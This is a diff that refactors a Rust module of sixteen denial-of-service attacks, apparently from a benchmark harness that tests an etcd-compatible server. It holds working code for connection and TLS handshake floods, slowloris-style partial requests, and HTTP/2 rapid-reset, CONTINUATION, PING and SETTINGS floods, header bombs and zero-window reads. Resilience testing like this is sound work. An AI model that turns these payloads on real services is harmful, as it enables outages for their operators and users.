@@ -1,4 +1,4 @@
-//! The attacks of hostile clients.
+//! Denial-of-service attacks at the TCP, TLS, HTTP and gRPC layers.
 
 use std::net::SocketAddr;
 use std::sync::Arc;
@@ -11,12 +11,12 @@ use tokio::net::{TcpSocket, TcpStream};
 use tokio::time::Instant;
 
 use super::frames::{
-    CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, RST, SETTINGS, frame, header_bomb,
-    headers, preface,
+    CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, RST_STREAM, SETTINGS, encode_frame,
+    encode_header_bomb, encode_headers, encode_preface,
 };
 use mainstay_proto::etcdserverpb as pb;
 
-/// Kind of attack.
+/// A kind of attack. [`ATTACKS`] describes each one.
 #[derive(Clone, Copy, Debug, PartialEq, Eq)]
 pub(crate) enum Attack {
     Nothing,
@@ -44,7 +44,7 @@ use Attack::{
 };
 
 /// All attacks, with their names and descriptions.
-pub(crate) const ALL: [(Attack, &str, &str); 16] = [
+pub(crate) const ATTACKS: [(Attack, &str, &str); 16] = [
     (Nothing, "nothing", "nobody attacks"),
     (IdleTcp, "idle-tcp", "10,000 connections that say nothing"),
     (HalfHandshakes, "half-handshakes", "5,000 TLS handshakes that stop after the first message"),
@@ -64,70 +64,77 @@ pub(crate) const ALL: [(Attack, &str, &str); 16] = [
 ];
 
 impl Attack {
-    /// Returns whether the attack uses TLS.
-    pub(crate) fn tls(self) -> bool {
+    pub(crate) fn uses_tls(self) -> bool {
         matches!(self, HalfHandshakes | Handshakes)
     }
 
-    /// Returns whether the attack needs no permission.
-    pub(crate) fn anonymous(self) -> bool {
+    /// Returns whether a client without any permissions could mount the attack.
+    pub(crate) fn is_anonymous(self) -> bool {
         !matches!(self, UnreadRanges | ZeroWindow | UnreadWatches)
     }
 }
 
-/// Counters of an attack.
+/// Counts the attacker's connections.
 #[derive(Default)]
-pub(crate) struct Outcome {
-    /// Number of connections made.
-    pub(crate) connected: AtomicU64,
+pub(crate) struct AttackCounters {
+    /// Number of connections that were established.
+    pub(crate) opened_connections: AtomicU64,
     /// Number of connections that the server closed.
-    pub(crate) closed: AtomicU64,
+    pub(crate) closed_connections: AtomicU64,
 }
 
 /// Settings of one attack.
-pub(crate) struct Plan {
+pub(crate) struct AttackPlan {
     pub(crate) attack: Attack,
     pub(crate) address: SocketAddr,
-    pub(crate) until: Instant,
-    /// First message of a TLS handshake.
-    pub(crate) hello: Vec<u8>,
+    pub(crate) deadline: Instant,
+    /// An encoded TLS ClientHello, or empty if the attack does not use TLS.
+    pub(crate) client_hello: Vec<u8>,
     /// Key that the healthy client writes.
     pub(crate) key: &'static str,
-    pub(crate) outcome: Arc<Outcome>,
+    pub(crate) counters: Arc<AttackCounters>,
 }
 
-/// Send buffer of an attacker's socket, which fills while the server does not read.
+/// Size of an attacker socket's send buffer, which fills up when the server stops reading.
 const SEND_BUFFER_BYTES: u32 = 32 << 10;
-const WATCH: &str = "/etcdserverpb.Watch/Watch";
-const RANGE: &str = "/etcdserverpb.KV/Range";
-/// Largest window of a stream, for clients that request as much data as possible.
+const WATCH_PATH: &str = "/etcdserverpb.Watch/Watch";
+const RANGE_PATH: &str = "/etcdserverpb.KV/Range";
+/// The maximum HTTP/2 flow control window, for clients that request as much data as possible.
 const WINDOW_MAX: u32 = 0x7fff_ffff;
 
-impl Plan {
-    /// Runs the attack until its end.
+impl AttackPlan {
+    /// Runs the attack until its deadline.
     pub(crate) async fn run(self) {
         let plan = Arc::new(self);
         match plan.attack {
-            Nothing => tokio::time::sleep_until(plan.until).await,
+            Nothing => tokio::time::sleep_until(plan.deadline).await,
             IdleTcp => plan.hold_connections(10_000, |_| Vec::new()).await,
             HalfHandshakes => {
-                plan.clone().hold_connections(5_000, move |plan| plan.hello.clone()).await
+                plan.clone().hold_connections(5_000, move |plan| plan.client_hello.clone()).await
             }
-            Handshakes => plan.handshakes(1_000).await,
-            SlowHeaders => plan.hold_connections(2_000, |_| slow_headers()).await,
-            SlowBodies => plan.hold_connections(500, |_| slow_body()).await,
-            HalfMessages => plan.hold_connections(1_000, |_| half_message()).await,
-            EmptyStreams => plan.hold_connections(100, |_| empty_streams(1_000)).await,
-            RapidReset => plan.flood(resets).await,
-            PingFlood => plan.flood(repeat_text(frame(PING, 0, 0, &[7; 8]).repeat(1_000))).await,
+            Handshakes => plan.flood_with_handshakes(1_000).await,
+            SlowHeaders => plan.hold_connections(2_000, |_| incomplete_headers_payload()).await,
+            SlowBodies => plan.hold_connections(500, |_| incomplete_body_payload()).await,
+            HalfMessages => plan.hold_connections(1_000, |_| incomplete_message_payload()).await,
+            EmptyStreams => plan.hold_connections(100, |_| empty_streams_payload(1_000)).await,
+            RapidReset => plan.flood_with_frames(rapid_reset_payload).await,
+            PingFlood => {
+                plan.flood_with_frames(repeat_payload(
+                    encode_frame(PING, 0, 0, &[7; 8]).repeat(1_000),
+                ))
+                .await
+            }
             SettingsFlood => {
-                plan.flood(repeat_text(frame(SETTINGS, 0, 0, &[]).repeat(1_000))).await
+                plan.flood_with_frames(repeat_payload(
+                    encode_frame(SETTINGS, 0, 0, &[]).repeat(1_000),
+                ))
+                .await
             }
-            ContinuationFlood => plan.flood(continuations()).await,
-            HeaderBombs => plan.hold_connections(100, |_| header_bombs(100)).await,
-            UnreadRanges => plan.send_without_reading(10, range(WINDOW_MAX)).await,
-            ZeroWindow => plan.send_without_reading(10, range(0)).await,
-            UnreadWatches => plan.send_without_reading(10, watches(plan.key, 1_000)).await,
+            ContinuationFlood => plan.flood_with_frames(continuation_generator()).await,
+            HeaderBombs => plan.hold_connections(100, |_| header_bombs_payload(100)).await,
+            UnreadRanges => plan.send_without_reading(10, large_range_payload(WINDOW_MAX)).await,
+            ZeroWindow => plan.send_without_reading(10, large_range_payload(0)).await,
+            UnreadWatches => plan.send_without_reading(10, watches_payload(plan.key, 1_000)).await,
         }
     }
 
@@ -137,217 +144,253 @@ impl Plan {
         let socket = TcpSocket::new_v4().ok()?;
         socket.set_send_buffer_size(SEND_BUFFER_BYTES).ok()?;
         let socket = socket.connect(self.address).await.ok()?;
-        self.outcome.connected.fetch_add(1, Ordering::Relaxed);
+        self.counters.opened_connections.fetch_add(1, Ordering::Relaxed);
         Some(socket)
     }
 
     fn is_over(&self) -> bool {
-        Instant::now() >= self.until
+        Instant::now() >= self.deadline
     }
 
-    /// Holds `count` connections that send one text and then stay silent.
-    async fn hold_connections(self: &Arc<Self>, count: usize, payload: fn(&Plan) -> Vec<u8>) {
-        let mut held = tokio::task::JoinSet::new();
-        let text: Arc<[u8]> = payload(self).into();
-        for n in 0..count {
+    /// Holds open `count` connections that send one payload and then stay silent.
+    async fn hold_connections(
+        self: &Arc<Self>,
+        count: usize,
+        build_payload: fn(&AttackPlan) -> Vec<u8>,
+    ) {
+        let mut tasks = tokio::task::JoinSet::new();
+        let payload: Arc<[u8]> = build_payload(self).into();
+
+        for index in 0..count {
             if self.is_over() {
                 break;
             }
+
             let plan = Arc::clone(self);
-            let text = Arc::clone(&text);
-            held.spawn(async move {
+            let payload = Arc::clone(&payload);
+            tasks.spawn(async move {
                 let Some(mut socket) = plan.connect().await else { return };
                 let mut buffer = [0; 4096];
                 let exchange = async {
-                    let _ = socket.write_all(&text).await;
-                    while socket.read(&mut buffer).await.is_ok_and(|count| count > 0) {}
+                    let _ = socket.write_all(&payload).await;
+                    while socket.read(&mut buffer).await.is_ok_and(|bytes_read| bytes_read > 0) {}
                 };
-                if tokio::time::timeout_at(plan.until, exchange).await.is_ok() {
-                    plan.outcome.closed.fetch_add(1, Ordering::Relaxed);
+                if tokio::time::timeout_at(plan.deadline, exchange).await.is_ok() {
+                    plan.counters.closed_connections.fetch_add(1, Ordering::Relaxed);
                 }
             });
-            // The kernel's queue of new connections is short.
-            if n % 100 == 99 {
+
+            // Pause regularly, so that the listen backlog does not overflow.
+            if index % 100 == 99 {
                 tokio::time::sleep(Duration::from_millis(5)).await;
             }
         }
-        while held.join_next().await.is_some() {}
+
+        while tasks.join_next().await.is_some() {}
     }
 
     /// Sends data on two connections as fast as the server reads, and reconnects when it closes
     /// them.
-    async fn flood(self: &Arc<Self>, payload: impl Fn(u32) -> Bytes) {
-        let one = || async {
+    async fn flood_with_frames(self: &Arc<Self>, build_payload: impl Fn(u32) -> Bytes) {
+        let flood_one_connection = || async {
             while !self.is_over() {
                 if let Some(socket) = self.connect().await {
-                    let exchange = send_repeatedly(socket, &payload);
-                    if tokio::time::timeout_at(self.until, exchange).await.is_ok() {
-                        self.outcome.closed.fetch_add(1, Ordering::Relaxed);
+                    let exchange = send_repeatedly(socket, &build_payload);
+                    if tokio::time::timeout_at(self.deadline, exchange).await.is_ok() {
+                        self.counters.closed_connections.fetch_add(1, Ordering::Relaxed);
                     }
                 }
                 tokio::time::sleep(Duration::from_millis(1)).await;
             }
         };
-        tokio::join!(one(), one());
+
+        tokio::join!(flood_one_connection(), flood_one_connection());
     }
 
-    async fn handshakes(self: &Arc<Self>, per_second: u64) {
+    async fn flood_with_handshakes(self: &Arc<Self>, handshakes_per_second: u64) {
         let mut tasks = tokio::task::JoinSet::new();
-        let mut tick = tokio::time::interval(Duration::from_micros(1_000_000 / per_second));
+        let mut ticker =
+            tokio::time::interval(Duration::from_micros(1_000_000 / handshakes_per_second));
         while !self.is_over() {
-            tick.tick().await;
+            ticker.tick().await;
             let plan = Arc::clone(self);
             tasks.spawn(async move {
                 let Some(mut socket) = plan.connect().await else { return };
                 let mut buffer = [0; 4096];
-                let _ = socket.write_all(&plan.hello).await;
-                // The server has signed its handshake when the reply arrives.
-                let _ = tokio::time::timeout_at(plan.until, socket.read(&mut buffer)).await;
+                let _ = socket.write_all(&plan.client_hello).await;
+                // Once a reply arrives, the server has paid the CPU cost of signing the handshake.
+                let _ = tokio::time::timeout_at(plan.deadline, socket.read(&mut buffer)).await;
             });
+
             while tasks.try_join_next().is_some() {}
         }
     }
 
-    /// Sends one text on each of `count` connections, and reads no replies.
-    async fn send_without_reading(self: &Arc<Self>, count: usize, text: Vec<u8>) {
-        let mut held = Vec::new();
+    /// Sends `payload` on each of `count` connections and never reads the responses.
+    async fn send_without_reading(self: &Arc<Self>, count: usize, payload: Vec<u8>) {
+        let mut open_sockets = Vec::new();
         for _ in 0..count {
             if let Some(mut socket) = self.connect().await {
-                let _ = tokio::time::timeout_at(self.until, socket.write_all(&text)).await;
-                held.push(socket);
+                let _ = tokio::time::timeout_at(self.deadline, socket.write_all(&payload)).await;
+                open_sockets.push(socket);
             }
         }
-        tokio::time::sleep_until(self.until).await;
+        tokio::time::sleep_until(self.deadline).await;
     }
 }
 
-async fn send_repeatedly(socket: TcpStream, payload: &impl Fn(u32) -> Bytes) {
-    let (mut from, mut to) = socket.into_split();
-    let receive = async {
+/// Writes payloads and discards all input until the server closes the connection.
+async fn send_repeatedly(socket: TcpStream, build_payload: &impl Fn(u32) -> Bytes) {
+    let (mut reader, mut writer) = socket.into_split();
+    let read_loop = async {
         let mut buffer = [0; 65_536];
-        while from.read(&mut buffer).await.is_ok_and(|count| count > 0) {}
+        while reader.read(&mut buffer).await.is_ok_and(|bytes_read| bytes_read > 0) {}
     };
-    let send = async {
-        if to.write_all(&preface(WINDOW_MAX)).await.is_err() {
+
+    let write_loop = async {
+        if writer.write_all(&encode_preface(WINDOW_MAX)).await.is_err() {
             return;
         }
-        for turn in 0.. {
-            if to.write_all(&payload(turn)).await.is_err() {
+        for iteration in 0.. {
+            if writer.write_all(&build_payload(iteration)).await.is_err() {
                 return;
             }
         }
     };
+
     tokio::select! {
-        () = receive => {}
-        () = send => {}
+        () = read_loop => {}
+        () = write_loop => {}
     }
 }
 
-fn slow_headers() -> Vec<u8> {
-    let mut text = b"GET /health HTTP/1.1\r\nhost: bench\r\nx-long: ".to_vec();
-    text.resize(4_096, b'a');
-    text
+fn incomplete_headers_payload() -> Vec<u8> {
+    let mut payload = b"GET /health HTTP/1.1\r\nhost: bench\r\nx-long: ".to_vec();
+    payload.resize(4_096, b'a');
+    payload
 }
 
-fn slow_body() -> Vec<u8> {
+fn incomplete_body_payload() -> Vec<u8> {
     let head =
         "POST /v3/kv/range HTTP/1.1\r\nhost: bench\r\ncontent-length: 2000000\r\n\r\n{\"key\":\"";
-    let mut text = head.as_bytes().to_vec();
-    text.resize(1 << 20, b'a');
-    text
+    let mut payload = head.as_bytes().to_vec();
+    payload.resize(1 << 20, b'a');
+    payload
 }
 
-fn half_message() -> Vec<u8> {
-    let mut text = preface(WINDOW_MAX);
-    text.extend(frame(HEADERS, END_HEADERS, 1, &headers("/etcdserverpb.KV/Put")));
+fn incomplete_message_payload() -> Vec<u8> {
+    let mut payload = encode_preface(WINDOW_MAX);
+    payload.extend(encode_frame(HEADERS, END_HEADERS, 1, &encode_headers("/etcdserverpb.KV/Put")));
+    // A gRPC prefix that announces a message of 2,000,000 bytes.
     let mut message = vec![0, 0, 0x1e, 0x84, 0x80];
     message.resize(15_000, 1);
-    text.extend(frame(DATA, 0, 1, &message));
+    payload.extend(encode_frame(DATA, 0, 1, &message));
     for _ in 0..3 {
-        text.extend(frame(DATA, 0, 1, &vec![1; 15_000]));
+        payload.extend(encode_frame(DATA, 0, 1, &vec![1; 15_000]));
     }
-    text
+    payload
 }
 
-/// Returns the stream id of a connection's `n`th call.
-fn stream(n: u32) -> u32 {
-    2 * n + 1
+/// Returns the stream ID of the call with this index. Client-initiated streams have odd IDs.
+fn stream_id(index: u32) -> u32 {
+    2 * index + 1
 }
 
-fn empty_streams(count: u32) -> Vec<u8> {
-    let mut text = preface(WINDOW_MAX);
-    for n in 0..count {
-        text.extend(frame(HEADERS, END_HEADERS, stream(n), &headers(WATCH)));
+fn empty_streams_payload(count: u32) -> Vec<u8> {
+    let mut payload = encode_preface(WINDOW_MAX);
+    for index in 0..count {
+        payload.extend(encode_frame(
+            HEADERS,
+            END_HEADERS,
+            stream_id(index),
+            &encode_headers(WATCH_PATH),
+        ));
     }
-    text
+    payload
 }
 
-fn resets(turn: u32) -> Bytes {
-    let mut text = Vec::new();
-    let block = headers(RANGE);
-    for n in 0..100 {
-        let stream = stream(turn * 100 + n) & 0x7fff_ffff;
-        text.extend(frame(HEADERS, END_HEADERS, stream, &block));
-        text.extend(frame(RST, 0, stream, &[0, 0, 0, 8]));
+/// Returns 100 calls that are each reset immediately with the error code CANCEL.
+fn rapid_reset_payload(iteration: u32) -> Bytes {
+    let mut payload = Vec::new();
+    let header_block = encode_headers(RANGE_PATH);
+    for index in 0..100 {
+        let stream_id = stream_id(iteration * 100 + index) & 0x7fff_ffff;
+        payload.extend(encode_frame(HEADERS, END_HEADERS, stream_id, &header_block));
+        payload.extend(encode_frame(RST_STREAM, 0, stream_id, &[0, 0, 0, 8]));
     }
-    text.into()
+    payload.into()
 }
 
-/// Returns a generator that repeats one text.
-fn repeat_text(text: Vec<u8>) -> impl Fn(u32) -> Bytes {
-    let text = Bytes::from(text);
-    move |_| text.clone()
+/// Returns a generator that yields the same payload in every iteration.
+fn repeat_payload(payload: Vec<u8>) -> impl Fn(u32) -> Bytes {
+    let payload = Bytes::from(payload);
+    move |_| payload.clone()
 }
 
-fn continuations() -> impl Fn(u32) -> Bytes {
-    let mut block = Vec::new();
-    while block.len() < 16_000 {
-        block.extend([0, 1, b'x', 100]);
-        block.extend([b'v'; 100]);
+/// Returns a generator that starts a header block and then continues it forever.
+fn continuation_generator() -> impl Fn(u32) -> Bytes {
+    let mut header_block = Vec::new();
+    while header_block.len() < 16_000 {
+        header_block.extend([0, 1, b'x', 100]);
+        header_block.extend([b'v'; 100]);
     }
-    let first = Bytes::from(frame(HEADERS, 0, 1, &headers(RANGE)));
-    let more = Bytes::from(frame(CONTINUATION, 0, 1, &block));
-    move |turn| if turn == 0 { first.clone() } else { more.clone() }
+
+    let headers_frame = Bytes::from(encode_frame(HEADERS, 0, 1, &encode_headers(RANGE_PATH)));
+    let continuation_frame = Bytes::from(encode_frame(CONTINUATION, 0, 1, &header_block));
+    move |iteration| if iteration == 0 { headers_frame.clone() } else { continuation_frame.clone() }
 }
 
-fn header_bombs(count: u32) -> Vec<u8> {
-    let mut text = preface(WINDOW_MAX);
-    for n in 0..count {
-        text.extend(frame(HEADERS, END_HEADERS, stream(n), &header_bomb(WATCH, n == 0)));
+fn header_bombs_payload(count: u32) -> Vec<u8> {
+    let mut payload = encode_preface(WINDOW_MAX);
+    for index in 0..count {
+        payload.extend(encode_frame(
+            HEADERS,
+            END_HEADERS,
+            stream_id(index),
+            &encode_header_bomb(WATCH_PATH, index == 0),
+        ));
     }
-    text
+    payload
 }
 
-fn grpc(message: &impl prost::Message) -> Vec<u8> {
+fn encode_grpc_message(message: &impl prost::Message) -> Vec<u8> {
     let body = message.encode_to_vec();
-    let mut framed = vec![0];
-    framed.extend(u32::try_from(body.len()).unwrap_or(0).to_be_bytes());
-    framed.extend(body);
-    framed
+    let mut buffer = vec![0];
+    buffer.extend(u32::try_from(body.len()).unwrap_or(0).to_be_bytes());
+    buffer.extend(body);
+    buffer
 }
 
-/// Returns a request for all keys.
-fn range(window: u32) -> Vec<u8> {
-    let all = pb::RangeRequest {
+/// Returns a connection preface followed by a range request for all of the large values.
+fn large_range_payload(window_bytes: u32) -> Vec<u8> {
+    let request = pb::RangeRequest {
         key: "bulk".into(),
         range_end: "bull".into(),
         serializable: true,
         ..Default::default()
     };
-    let mut text = preface(window);
-    text.extend(frame(HEADERS, END_HEADERS, 1, &headers(RANGE)));
-    text.extend(frame(DATA, END_STREAM, 1, &grpc(&all)));
-    text
+
+    let mut payload = encode_preface(window_bytes);
+    payload.extend(encode_frame(HEADERS, END_HEADERS, 1, &encode_headers(RANGE_PATH)));
+    payload.extend(encode_frame(DATA, END_STREAM, 1, &encode_grpc_message(&request)));
+    payload
 }
 
-fn watches(key: &'static str, count: u32) -> Vec<u8> {
-    let create = pb::WatchCreateRequest { key: key.into(), prev_kv: true, ..Default::default() };
-    let union = Some(pb::watch_request::RequestUnion::CreateRequest(create));
-    let request = grpc(&pb::WatchRequest { request_union: union });
-    let mut text = preface(65_535);
-    for n in 0..count {
-        text.extend(frame(HEADERS, END_HEADERS, stream(n), &headers(WATCH)));
-        text.extend(frame(DATA, 0, stream(n), &request));
+fn watches_payload(key: &'static str, count: u32) -> Vec<u8> {
+    let create_request =
+        pb::WatchCreateRequest { key: key.into(), prev_kv: true, ..Default::default() };
+    let request_union = Some(pb::watch_request::RequestUnion::CreateRequest(create_request));
+    let request = encode_grpc_message(&pb::WatchRequest { request_union });
+
+    let mut payload = encode_preface(65_535);
+    for index in 0..count {
+        payload.extend(encode_frame(
+            HEADERS,
+            END_HEADERS,
+            stream_id(index),
+            &encode_headers(WATCH_PATH),
+        ));
+        payload.extend(encode_frame(DATA, 0, stream_id(index), &request));
     }
-    text
+    payload
 }
